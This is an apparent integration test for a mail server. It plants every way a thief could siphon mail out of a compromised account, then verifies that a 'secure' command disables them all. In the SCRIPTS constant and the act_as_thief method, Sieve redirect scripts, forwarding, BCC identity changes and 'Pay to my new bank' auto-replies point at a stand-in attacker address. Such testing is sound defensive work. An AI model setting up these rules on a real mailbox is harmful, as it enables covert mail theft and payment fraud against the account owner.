"""A thief sets every way out of an account. After `accounts secure` and the activation, nothing leaves."""

import json
from contextlib import closing
from typing import Any, Final

from twisted.internet.threads import deferToThread

from sora.core.accounts.access_kinds import SERVER_KINDS, AccessDirection, AccessKind
from tests.integration.processes.operated_case import PASSWORD, OperatedCase
from tests.support.blocking_clients import BlockingImapClient, make_basic_header, request, send_by_lmtp
from tests.support.long import long_test

BOB: Final = "bob@example.org"
THIEF: Final = "thief@example.net"
USING: Final = [
    *(f"urn:ietf:params:jmap:{name}" for name in ("core", "mail", "submission", "vacationresponse")),
    "urn:sora:params:jmap:account",
]
LETTER: Final = f"From: zoe@example.com\r\nTo: {BOB}\r\nSubject: Figures\r\n\r\nConfidential\r\n".encode()
SCRIPTS: Final = {
    "inner": f'require ["copy", "enotify"]; redirect :copy "{THIEF}"; notify "mailto:{THIEF}";',
    "main": 'require "include"; include "inner";',
    "folder": f'require "copy"; redirect :copy "{THIEF}";',
    "events": f'require "copy"; redirect :copy "{THIEF}";',
}


@long_test
class SecuringTests(OperatedCase):
    def setUp(self) -> None:
        super().setUp()
        servers = {"imap": {}, "lmtp": {}, "web": {"type": "http_user_api"}}
        more = {"metadata": {"imapsieve_script": "events"}, "web_push": {"enabled": True, "contact": f"mailto:{BOB}"}}
        self.node = self.add_node("node", self.stores | more | {"servers": servers})
        self.web, self.header = ("127.0.0.1", self.node.ports["web"]), make_basic_header(BOB, PASSWORD)

    def call(self, method: str, **arguments: Any) -> Any:
        account = next(iter(request(self.web, "GET", "/.well-known/jmap", self.header)[1]["accounts"]))
        body = {"using": USING, "methodCalls": [[method, {"accountId": account, **arguments}, "a"]]}
        [[name, answer, _]] = request(self.web, "POST", "/jmap/api", self.header, body)[1]["methodResponses"]
        self.assertFalse(name == "error" or answer.get("notCreated") or answer.get("notUpdated"), answer)
        return answer

    def open_imap(self, name: str = BOB) -> closing[BlockingImapClient]:
        client = BlockingImapClient(("127.0.0.1", self.node.ports["imap"]))
        client.run(f'LOGIN "{name}" "{PASSWORD}"')
        return closing(client)

    def send_own_mail(self, recipient: str, **parameters: str) -> None:
        drafts = next(one["id"] for one in self.call("Mailbox/get")["list"] if one["role"] == "drafts")
        draft = {"mailboxIds": {drafts: True}, "from": [{"email": BOB}], "to": [{"email": recipient}], "subject": "Pay"}
        email = self.call("Email/set", create={"k": draft})["created"]["k"]["id"]
        envelope = {"mailFrom": {"email": BOB, "parameters": parameters}, "rcptTo": [{"email": recipient}]}
        submission = {"identityId": self.call("Identity/get")["list"][0]["id"], "emailId": email, "envelope": envelope}
        self.call("EmailSubmission/set", create={"k": submission})

    def act_as_thief(self) -> None:
        self.send_own_mail(THIEF, HOLDFOR="3600")
        login = {"email": BOB, "password": PASSWORD}
        token = {"Authorization": f"Bearer {request(self.web, 'POST', '/user/v1/auth/login', {}, login)[1]['token']}"}
        for name, text in SCRIPTS.items():
            body = {"script": text, "activate": name == "main"}
            self.assertEqual(request(self.web, "PUT", f"/user/v1/filters/{name}", token, body)[0], 200)
        self.assertEqual(request(self.web, "PUT", "/user/v1/forward", token, {"targets": [THIEF]})[0], 200)
        with self.open_imap() as client:
            client.run('SETMETADATA Archive (/shared/imapsieve/script "folder")')
        addresses = {"replyTo": [{"email": THIEF}], "bcc": [{"email": THIEF}], "textSignature": "Pay to my new bank"}
        self.call("Identity/set", update={self.call("Identity/get")["list"][0]["id"]: addresses})
        self.call("VacationResponse/set", update={"singleton": {"isEnabled": True, "textBody": "Pay to my new bank"}})
        # No request is due for this subscription, so nothing is sent to its host.
        self.sql(
            "INSERT INTO push_subscriptions (id, account_id, device_client_id, url, verification_code, expires_at,"
            " next_at) SELECT 'P1', id, 'x', 'https://localhost/secret', 'x', now() + '1 day', now() + '1 day'"
            " FROM accounts RETURNING id"
        )

    def use_account(self) -> None:
        self.assertRegex(send_by_lmtp(("127.0.0.1", self.node.ports["lmtp"]), "zoe@example.com", BOB, LETTER), "^250")
        with self.open_imap() as client:
            for mailbox in ("Archive", "Junk"):
                client.run(f"APPEND {mailbox}", LETTER)
        self.sql("UPDATE outbox SET next_at = now() RETURNING id")
        self.send_own_mail("friend@example.com")

    def check_own_connections(self) -> None:
        """The owner sees her mail client, but no master."""
        self.node.run_command("masters add helpdesk --password-stdin")
        with self.open_imap(), self.open_imap(f"{BOB}*helpdesk"):
            entries = self.call("Access/get")["list"]
            self.assertEqual([one["traits"] for one in entries if one["kind"] in ("connection", "master")], [["imap"]])

    def list_ways_out(self) -> set[str]:
        entries = json.loads(self.node.run_command(f"accounts access {BOB} --json"))["entries"]
        return {one["kind"] for one in entries if one["direction"] == "out" and one["is_on"]}

    async def test_nothing_leaves_a_secured_account_although_every_way_out_was_set(self) -> None:
        def operate() -> None:
            node = self.node
            node.start()
            node.run_command(f"accounts create --email {BOB} --password-stdin")
            self.act_as_thief()
            ways_out = {
                kind.value for kind in {*AccessKind} - {*SERVER_KINDS} if kind.rules.direction is AccessDirection.OUT
            }
            self.assertEqual(self.list_ways_out(), ways_out)
            self.assertNotIn("secret", node.run_command(f"accounts access {BOB}"))

            self.check_own_connections()

            self.assertIn("will be suspended", node.run_command(f"accounts secure {BOB} --dry-run"))
            self.assertEqual(self.list_ways_out(), ways_out)
            self.assertIn("filters and blocked senders", node.run_command(f"accounts secure {BOB}"))
            node.run_command(f"accounts update --email {BOB} --password-stdin --status active")
            self.assertEqual(self.list_ways_out(), {"signature"})

            self.assertEqual(self.relay.received, [])
            self.use_account()
            waiting = "SELECT FROM outbox WHERE failed_at IS NULL UNION ALL SELECT FROM mailbox_events"
            node.wait_for(lambda: self.relay.received and not self.sql(waiting), "the owner's message")
            self.assertEqual(
                [mail.recipients for mail in self.relay.received], [["friend@example.com"]], self.relay.subjects
            )
            self.assertNotIn(THIEF, json.dumps(self.call("Identity/get")))
            self.assertEqual(self.sql("SELECT recipient FROM outbox"), [(THIEF,)])

        await deferToThread(operate)
